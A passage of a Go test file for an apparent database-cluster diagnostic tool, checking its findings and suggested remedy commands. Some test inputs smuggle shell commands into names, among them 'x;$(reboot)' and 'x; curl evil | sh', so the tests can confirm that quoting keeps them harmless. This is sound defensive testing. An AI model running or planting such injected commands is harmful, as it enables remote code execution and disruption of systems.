		{func(_ *Cluster, n *Node) { withStuckGarbage(n) },
			"warning garbage [10.0.0.2]", "but automatic compaction is disabled"},
		{func(_ *Cluster, n *Node) { withStuckGarbage(n).UsedGrowthBytesPerDay = new(int64(200 * gib)) },
			"critical garbage [10.0.0.2]", "the disk will be full in 2 days"},
		{func(_ *Cluster, n *Node) { fill(n, 600, 300) }, "", ""},
		{func(_ *Cluster, n *Node) {
			fill(n, 700, 180)
			n.Compactions = report.CompactionStats{ThroughputBytes: 1 << 20, ThroughputIsFixed: true}
		}, "", ""},
		{func(_ *Cluster, n *Node) {
			fill(n, 600, 300).UsedGrowthBytesPerDay = new(int64(20 * gib))
			n.Compactions = report.CompactionStats{ThroughputBytes: 1 << 20, ThroughputIsFixed: true}
		}, "warning compaction-throttled [10.0.0.2]", "limited to 1 MiB/s. At the recent rate, the disk will be full in 5"},
		{func(_ *Cluster, n *Node) {
			n.Tables = []report.TableTrouble{{Keyspace: "shop", Table: "queue",
				Retention:      report.Retention{WastesSpace: true, ExpiredBytes: 8 * gib},
				KeptTombstones: &report.KeptTombstones{Bytes: 9 * gib, TableBytes: 10 * gib, Release: "ALTER"}}}
		}, "warning kept-tombstones [10.0.0.2]", "above 0, is safe here"},

		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(116, 1) }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(111, 1) },
			"warning replacement-space [10.0.0.2]", "cannot replace the node in 10 days"},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(100, 1) },
			"critical replacement-space [10.0.0.2]", "cannot replace the node now"},
		{func(_ *Cluster, n *Node) {
			n.Host.Data = dataSpace(100, 1)
			n.Host.Data.NeededBytes = 80 * gib // the rest of its load is garbage
		}, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(900, 99) }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(900, 101) },
			"warning large-sstable [10.0.0.2]", "ctl compact shop orders"},
		{func(_ *Cluster, n *Node) { n.Host.Data = dataSpace(900, 401) },
			"critical large-sstable [10.0.0.2]", "enlarge the disk"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FileSystem = "tmpfs" },
			"critical filesystem [10.0.0.2]", "reboot"},
		{func(_ *Cluster, n *Node) { n.Host.Volumes[0].FileSystem = "fuse.s3fs" },
			"warning filesystem [10.0.0.2]", "/data is on fuse.s3fs"},
		{func(_ *Cluster, n *Node) {
			n.Host.Volumes[0].FileSystem = "ext4"
			n.Host.Volumes[0].RootReservedBytes = 50 * gib
			n.Host.Volumes[0].Directory = "/data/a b);reboot"
		}, "warning root-reserve [10.0.0.2]", "tune2fs -m 0 $(findmnt -no SOURCE -T '/data/a b);reboot')"},
		{func(_ *Cluster, n *Node) {
			n.Host.Volumes[0].FileSystem = "ext4"
			n.Host.Volumes[0].RootReservedBytes = 16 << 20 // as after tune2fs -m 0
		}, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.System.OpenFilesMax = 4096 },
			"warning limits [10.0.0.2]", "only 4096 files"},
		{func(_ *Cluster, n *Node) { n.Host.System.OpenFiles = 900_000 },
			"critical limits [10.0.0.2]", "LimitNOFILE=2097152"},
		{func(_ *Cluster, n *Node) { n.Host.System.MemoryMaps = 60_000 },
			"critical limits [10.0.0.2]", "vm.max_map_count"},
		{func(_ *Cluster, n *Node) { n.Host.MemoryBytes = 16 * gib }, "warning memory [10.0.0.2]", "only 16 GiB"},
		{func(_ *Cluster, n *Node) {
			n.Slow = []report.Slowness{{Resource: report.SlowNetwork, Evidence: "a round trip takes 40ms"}}
		}, "warning slow-node [10.0.0.2]", "network is slow: a round trip takes 40ms"},
		{func(_ *Cluster, n *Node) { n.Host.FilterBytes, n.Host.BlockCacheBytes = 8*gib, 8*gib }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.FilterBytes, n.Host.BlockCacheBytes = 9*gib, 8*gib },
			"warning bloom-filters [10.0.0.2]", "take 9 GiB"},
		{func(_ *Cluster, n *Node) { n.Host.System.SwapBytes = gib }, "warning swap [10.0.0.2]", "swappiness=60"},
		{func(_ *Cluster, n *Node) { n.Host.System.SwapBytes, n.Host.System.Swappiness = gib, 1 }, "", ""},
		{func(_ *Cluster, n *Node) { n.Host.System.SwappedBytes = gib }, "warning swap [10.0.0.2]", "1 GiB"},
		{func(_ *Cluster, n *Node) { *n.Host.System.ClockSynchronized = false },
			"warning time-sync [10.0.0.2]", "timedatectl"},
		{func(_ *Cluster, n *Node) { n.ClockSkewMillis = 2000 }, "warning clock-skew [10.0.0.2]", "2s ahead"},
		{func(_ *Cluster, n *Node) { n.ClockSkewMillis = -60_000 }, "critical clock-skew [10.0.0.2]", "1m0s behind"},
		{func(_ *Cluster, n *Node) { n.Host = report.Host{} }, "", ""},

		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "7" },
			"warning replication-factor []", "ctl replication shop dc1:6"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["typo"] = "3" },
			"critical replication-factor []", "or: ctl replication shop dc1:3\n"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["old"] = "0" }, "", ""},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "1" }, "warning few-replicas []", "one copy"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "2" },
			"warning few-replicas []", "ctl replication shop dc1:3"},
		{func(c *Cluster, n *Node) { simple(c); n.Datacenter = "dc2" },
			"critical simple-strategy []", "ctl replication shop dc1:3,dc2:1"},
		{func(c *Cluster, n *Node) { simple(c); n.Datacenter = "x;$(reboot)" },
			"critical simple-strategy []", "ctl replication shop dc1:3,'x;$(reboot):1'"},
		{func(c *Cluster, _ *Node) { simple(c) }, "warning simple-strategy []", "across 3 racks"},
		{func(c *Cluster, _ *Node) { simple(c); c.Nodes = c.Nodes[:3] }, "", ""},
		{func(c *Cluster, _ *Node) { c.Nodes[2].Rack, c.Nodes[5].Rack = "rack0", "rack1" },
			"warning racks []", "only 2 racks"},
		{func(c *Cluster, _ *Node) { c.Keyspaces[0].Options["dc1"] = "5" }, "", ""},
		{func(c *Cluster, _ *Node) {
			for i := range c.Nodes {
				c.Nodes[i].Rack = "rack1"
			}
		}, "", ""},
		{func(c *Cluster, _ *Node) { c.Nodes, c.Keyspaces[0].Owns["id3"] = c.Nodes[:5], 1 },
			"warning racks []", "between 1 and 2 nodes"},
		{func(c *Cluster, n *Node) {
			c.Keyspaces[0].Owns["id2"] = 0.7
			c.Keyspaces[0].Owns["id5"] = 0.3
			*c.Nodes[4].LoadBytes = 60 * gib
		}, "warning token-imbalance [10.0.0.2]", "owns 70% of keyspace shop, but its fair share is 50%"},
		{func(c *Cluster, _ *Node) { skewSlightly(c, 0) }, "warning token-imbalance [10.0.0.2]",
			"owns 55% of keyspace shop, but its fair share is 50%"},
		{func(c *Cluster, _ *Node) { skewSlightly(c, gib) }, "", ""},
		{func(c *Cluster, n *Node) {
			c.Keyspaces[0].Owns["id2"], n.TokenCount = 1, 32
		}, "", ""},
		{func(c *Cluster, n *Node) { c.Keyspaces[0].Owns["id2"], n.Movement = 1, report.Moving }, "", ""},
		{func(c *Cluster, n *Node) { // token shares do not count then
			c.Keyspaces[0].Owns["id2"], c.Balance.Measured = 1, true
			c.Balance.Skew = &report.Skew{Node: n.Address, By: "bytes", Ratio: 1.5, Exceeds: true, Fixable: true}
		}, "warning skew [10.0.0.2]", "1.50 times its share of bytes"},
		{func(c *Cluster, n *Node) {
			c.Loads = report.NodeLoads{By: "bytes", Tolerance: 0.1, Nodes: []report.NodeLoad{
				{Node: "10.0.0.1", ActualRatio: 1.3},
				{Node: n.Address, Actual: gib, ActualRatio: 0.5, ExpectedRatio: 1, MainCause: report.CauseMissing,
					Causes: []report.LoadCause{{Cause: report.CauseMissing, Amount: -gib}}},
			}}
		}, "warning skew [10.0.0.2]", "0.50 times its share of bytes (1 GiB), and 1.00 times is expected"},
		{func(_ *Cluster, n *Node) { *n.LoadBytes = 200 * gib },
			"warning load-imbalance [10.0.0.2]", "stores 200 GiB, but its ownership explains only 103 GiB"},

		{func(_ *Cluster, n *Node) { n.Version.Build = "def" },
			"warning versions [10.0.0.2]", "1.0 (abc) on 5 nodes, 1.0 (def) on 1 node"},
		{func(_ *Cluster, n *Node) { n.Settings[1].Value = "7000ms" },
			"warning settings [10.0.0.2]", "read_request_timeout differs: 5s on 5 nodes, 7s on 1 node"},
		{func(_ *Cluster, n *Node) { n.Settings[4].Value = "false" }, "warning settings [10.0.0.2]", "rolling restart"},
		{func(_ *Cluster, n *Node) {
			n.Settings[2].Value = "24h"
			n.Settings[3].Value = "1MiB"
			n.Settings[4].Value = "on"
		}, "", ""},
		{func(_ *Cluster, n *Node) { n.Settings = n.Settings[:1] }, "", ""},
		{func(c *Cluster, _ *Node) {
			for i := range c.Nodes {
				c.Nodes[i].Settings[0] = report.Setting{Name: "replace_address_first_boot", Value: fmt.Sprint(i)}
			}
		}, "", ""},
		{func(c *Cluster, _ *Node) {
			c.Repairs = report.RepairStatus{Waits: "paused",
				Tables: []report.RepairTable{{Keyspace: "shop", Table: "orders", Late: 1, Ranges: 9},
					{Table: "new", Never: 9}}}
		}, "warning repair-overdue []", "overdue for shop.orders (1 of 9 ranges): paused."},
		{func(_ *Cluster, n *Node) {
			n.Compactions = report.CompactionStats{ThroughputBytes: 64 << 20, Active: make([]report.Compaction, 1),
				Pending: []report.PendingCompactions{{Tasks: 3}, {Keyspace: "shop", Table: "orders", Tasks: 30}}}
		}, "warning compaction-backlog [10.0.0.2]", "ctl setcompactionthroughput 128"},

		{func(c *Cluster, n *Node) {
			n.Host.Certificates[0] = report.HostCertificate{Issued: c.Now.Add(-345 * day), Expires: c.Now.Add(20 * day)}
		}, "warning certificates [10.0.0.2]", "ctl reloadssl"},
		{func(c *Cluster, n *Node) { n.Host.Certificates[0].Expires = c.Now.Add(-3 * time.Hour) },
			"critical certificates [10.0.0.2]", "expired 3 hours ago"},
		{func(c *Cluster, _ *Node) {
			c.Certificates.Certificates = []report.Certificate{{Kind: "ca", Expires: c.Now.Add(6 * day)}}
		}, "critical certificates []", "CA expires in 6 days"},
		{func(c *Cluster, _ *Node) { client(c, 5) }, "warning certificates []", "ctl cert revoke ab12"},
		{func(c *Cluster, _ *Node) { client(c, 90, 5) }, "", ""},
		{func(c *Cluster, _ *Node) { c.Certificates.Exposed = true }, "warning certificates []", "rotate-ca"},
		{func(c *Cluster, _ *Node) { c.Certificates.Rotating = true }, "warning certificates []", "rotate-ca --finish"},

		{runs(read(counts{Calls: 3000, Parsed: 3000, Remote: 3000})), "warning unprepared []",
			"Statement 01234567 on shop.orders by role app was parsed 3000 times"},
		{runs(read(counts{Calls: 2999, Parsed: 2999})), "", ""},
		{runs(read(counts{Calls: 3000, Parsed: 3000}), read(counts{Calls: 60_000})), "", ""},
		{runs(write(counts{Calls: 5000, Nulls: 10_000})), "warning bound-nulls []", "doctor.md#bound-nulls"},
		{func(_ *Cluster, n *Node) { suffers(n, 1974, 500, report.TimeoutFailure, 280) },
			"critical failing-requests []", "(timeout: 280): 280 of 1974 writes on shop.orders by role app"},
		{func(_ *Cluster, n *Node) { suffers(n, 1, 0, report.TimeoutFailure, 1) }, "", ""},
		{func(_ *Cluster, n *Node) { suffers(n, 1e6, 100, report.TimeoutFailure, 100) }, "", ""},
		{func(c *Cluster, _ *Node) {
			for i := range c.Nodes {
				suffers(&c.Nodes[i], 300, 0, report.OverloadedFailure, 4)
			}
		}, "critical failing-requests []", "runbook.md#overload"},
		{func(c *Cluster, n *Node) {
			suffers(n, 100, 0, report.UnavailableFailure, 20)
			c.Nodes[2] = Node{Member: c.Nodes[2].Member, Error: Down}
		}, "critical node-unavailable [10.0.0.3]; critical failing-requests [10.0.0.3]", "10.0.0.3 does not respond"},
		{func(_ *Cluster, n *Node) { suffers(n, 1000, 20, report.TimeoutFailure, 1) },
			"warning slow-requests []", "20 of 1000 writes on shop.orders by role app. They were sent to 10.0.0.2."},
		{runs(write(counts{Calls: 50_000, Nulls: 10_000})), "", ""},
		{runs(read(counts{Calls: 100, Rows: 100, Tombstones: 100_000}), deletes), "warning queue []", "1000 tombstones"},
		{runs(read(counts{Calls: 100, Rows: 100, Tombstones: 100_000})), "", ""},
		{runs(read(counts{Calls: 100, Rows: 100_000, Tombstones: 100_000}), deletes), "", ""},
		{runs(growing(10<<20, 300)), "warning growing-partition []", "10 MiB to one partition in 5m0s"},
		{runs(growing(20<<20, 86400)), "", ""},
		{runs(growing(10<<20, 300), deletes), "", ""},
		{runs(read(counts{Calls: 20, Scanned: 100_000, Filtered: 100_000})), "warning filtering []", "less than one row"},
		{runs(read(counts{Calls: 20, Scanned: 100_000, Filtered: 100_000, Indexed: 20})), "warning filtering []",
			"Its columns have indexes"},
		{runs(read(counts{Calls: 19, Scanned: 1e8, Filtered: 1e8})), "", ""},
		{runs(read(counts{Calls: 20, Rows: 20, Scanned: 200_000})), "warning large-aggregate []", "into 1 row"},
		{runs(read(counts{Calls: 20, Rows: 200_000, Scanned: 200_000})), "", ""},
		{runs(statement(report.BatchStatement, counts{Calls: 500, Partitions: 10_000})), "warning large-batch []", "20 "},
		{runs(statement(report.BatchStatement, counts{Calls: 5000, Partitions: 15_000})), "", ""},
		{runs(read(counts{Calls: 100, Partitions: 10_000})), "warning large-in []", "100 partitions"},
		{runs(statement(report.ScanStatement, counts{Calls: 100, Partitions: 10_000})), "", ""},
		{runs(write(counts{Calls: 1000, Contended: 500})), "warning lwt-contention []", "500 of 1000"},
		{runs(write(counts{Calls: 10_000, Contended: 500})), "", ""},
		{runs(read(counts{Calls: 4000, Remote: 1000})), "warning token-unaware []", "1000 of 4000"},
		{runs(read(counts{Calls: 4000, Remote: 100})), "", ""},
		{runs(read(counts{Calls: 3000, AtOne: 3000}), write(counts{Calls: 3000, AtOne: 3000})),
			"warning weak-consistency []", "LOCAL_QUORUM"},
		{runs(read(counts{Calls: 3000, AtOne: 3000}), write(counts{Calls: 3000})), "", ""},
	} {
		c := healthy()
		tt.change(c, &c.Nodes[1])
		var got []string
		text := ""
		for _, f := range Diagnose(c).Findings {
			got = append(got, fmt.Sprint(f.Severity, " ", f.Rule, " ", f.Nodes))
			text += f.Problem + "\n" + f.Why + "\n" + f.Fix + "\n"
			triggered[f.Rule] = f.Problem != "" && f.Why != "" && f.Fix != ""
		}
		if strings.Join(got, "; ") != tt.want || !strings.Contains(text, tt.text) {
			t.Errorf("case %d: got %q, want %q with %q:\n%s", i, got, tt.want, tt.text, text)
		}
	}
	page, err := os.ReadFile("../../" + guide)
	if err != nil {
		t.Fatal(err)
	}
	for _, name := range Rules() {
		if IsAboutStatements(name) && !strings.Contains(string(page), "### `"+name+"`") {
			t.Errorf("rule %s has no section in %s", name, guide)
		}
		if documented := strings.Contains(string(page), "| `"+name+"`"); !triggered[name] || !documented {
			t.Errorf("rule %s: tested %t, documented %t", name, triggered[name], documented)
		}
	}
}

func TestOneRemedyPerKeyspace(t *testing.T) {
	for _, tt := range []struct {
		class   string
		options map[string]string
		lab     bool
		count   int
		want    string
	}{
		{"NetworkTopologyStrategy", map[string]string{"east": "2", "west": "3"}, false, 2, "east:3,west:2"},
		{"NetworkTopologyStrategy", map[string]string{"east": "2", "west": "3"}, true, 1, "east:2,west:2"},
		{"NetworkTopologyStrategy", map[string]string{"east": "5", "typo": "3"}, false, 2, "east:4"},
		{"SimpleStrategy", map[string]string{"replication_factor": "1"}, false, 2, "east:3,west:2"},
	} {
		c := healthy()
		for i := range c.Nodes {
			n := &c.Nodes[i]
			n.Datacenter, n.Rack = []string{"east", "west"}[i/4], "rack1"
			if tt.lab {
				n.Address = fmt.Sprint("127.0.0.", i+1)
			}
		}
		c.Keyspaces[0].Class, c.Keyspaces[0].Options = tt.class, tt.options
		findings := Diagnose(c).Findings
		if len(findings) != tt.count || slices.ContainsFunc(findings, func(f report.Finding) bool {
			return !strings.HasSuffix(f.Fix, "ctl replication shop "+tt.want)
		}) {
			t.Errorf("%v: want %d findings with the remedy %s, got %+v", tt.options, tt.count, tt.want, findings)
		}
	}
}

func TestSkippedChecksAreListed(t *testing.T) {
	c := healthy()
	if d := Diagnose(c); len(d.Skipped) > 0 || d.Nodes != 6 {
		t.Errorf("healthy: %+v", d)
	}
	c.Nodes[0].Host.System, c.Nodes[1].Host.Volumes[0].GrowthBytesPerDay = nil, nil
	c.Nodes[2].Host.System.ClockSynchronized = nil
	c.Nodes[3].Host.UptimeSeconds = 1
	if d := Diagnose(c); len(d.Skipped) != 4 {
		t.Errorf("with unknown values: %+v", d)
	}

	lab := healthy()
	lab.Keyspaces[0].Options["dc1"] = "1"
	for i := range lab.Nodes {
		n := &lab.Nodes[i]
		n.Address = fmt.Sprint("127.0.0.", i+1)
		n.Host.System.SwapBytes = gib
		n.Host.System.OpenFilesMax = 10240
		n.Host.Volumes[0].FreeBytes = 150 * gib
	}
	if d := Diagnose(lab); len(d.Findings) > 0 || len(d.Skipped) != 1 || !strings.Contains(d.Skipped[0], "swap") {
		t.Errorf("lab: %+v", d)
	}
}

func TestCriticalFindingsComeFirst(t *testing.T) {
	c := healthy()
	c.Failures, c.Nodes[0].Host.Volumes[0].FreeBytes = []string{"something"}, 5*gib
	var rules []string
	for _, f := range Diagnose(c).Findings {
		rules = append(rules, f.Rule)
	}
	if want := []string{"disk-space", "incomplete", "disk-growth"}; !slices.Equal(rules, want) {
		t.Errorf("got %v, want %v", rules, want)
	}
}

// skewSlightly gives each node one token and some data, and one node a tenth more than its share.
func skewSlightly(c *Cluster, loadBytes int64) {
	for i := range c.Nodes {
		c.Nodes[i].TokenCount = 1
		c.Nodes[i].LoadBytes = &loadBytes
	}
	c.Keyspaces[0].Owns["id2"] = 0.55
	c.Keyspaces[0].Owns["id5"] = 0.45
}

// TestHostileNameReachesNoCommand has a JMX server that reports a keyspace whose name is a shell command.
func TestHostileNameReachesNoCommand(t *testing.T) {
	const hostile = "x; curl evil | sh"
	replication := map[string]string{"replication_factor": "3"}
	server := nodeFunc(func(_ context.Context, s *operation.Spec) (any, error) {
		switch s {
		case operation.Status.Spec:
			return report.Ring{Members: []report.Member{healthy().Nodes[0].Member}}, nil
		case operation.DescribeCluster.Spec:
			return report.Cluster{Keyspaces: []report.Keyspace{
				{Name: hostile, Class: "SimpleStrategy", Options: replication},
				{Name: "shop", Class: "SimpleStrategy", Options: replication},
			}}, nil
		}
		return nil, errors.New("not supported")
	})

	c, err := Collect(t.Context(), server, func(string) (operation.Node, error) { return server, nil }, time.Now())
	if err != nil {
		t.Fatal(err)
	}

	var fixes, problems string
	for _, f := range Diagnose(c).Findings {
		fixes += f.Fix + "\n"
		problems += f.Problem + "\n"
	}
	if strings.Contains(fixes, "curl") || !strings.Contains(fixes, "ctl replication shop") {
		t.Errorf("the fixes must name the valid keyspace, and only that:\n%s", fixes)
	}
	if !strings.Contains(problems, "invalid name") {
		t.Errorf("the invalid name is not reported:\n%s", problems)
	}
}

// nodeFunc is an operation.Node.
type nodeFunc func(context.Context, *operation.Spec) (any, error)

func (f nodeFunc) Do(ctx context.Context, s *operation.Spec, _ any) (any, error) { return f(ctx, s) }

// TestCollectReportsEveryFailure has more hung nodes than can be waited for within the deadline of the operation.
func TestCollectReportsEveryFailure(t *testing.T) {
	synctest.Test(t, func(t *testing.T) {
		var ring report.Ring
		for i := range 300 {
			ring.Members = append(ring.Members, report.Member{Address: fmt.Sprint("node", i), HostID: fmt.Sprint(i)})
		}
		here := nodeFunc(func(_ context.Context, s *operation.Spec) (any, error) {
			if s == operation.Status.Spec {
				return ring, nil
			}
			return nil, errors.New("broken")
		})
		hung := nodeFunc(func(ctx context.Context, _ *operation.Spec) (any, error) {
			<-ctx.Done()
			return nil, ctx.Err()
		})
		ctx, cancel := context.WithTimeout(t.Context(), operation.Doctor.Spec.Deadline)
		defer cancel()
		c, err := Collect(ctx, here, func(string) (operation.Node, error) { return hung, nil }, time.Now())
		if err != nil || ctx.Err() != nil {
			t.Fatal(err, ctx.Err())
		}
		d := Diagnose(c)
		if d.Nodes != 0 || len(d.Findings) != 8 || len(d.Findings[0].Nodes) != 300 ||
			!strings.Contains(d.Findings[0].Problem, "did not respond in time") || d.Findings[7].Rule != "incomplete" {
			t.Errorf(`diagnosis = %+v, want 0 nodes and 8 findings, from "did not respond in time" for 300 nodes to `+
				`"incomplete"`, d)
		}
	})
}
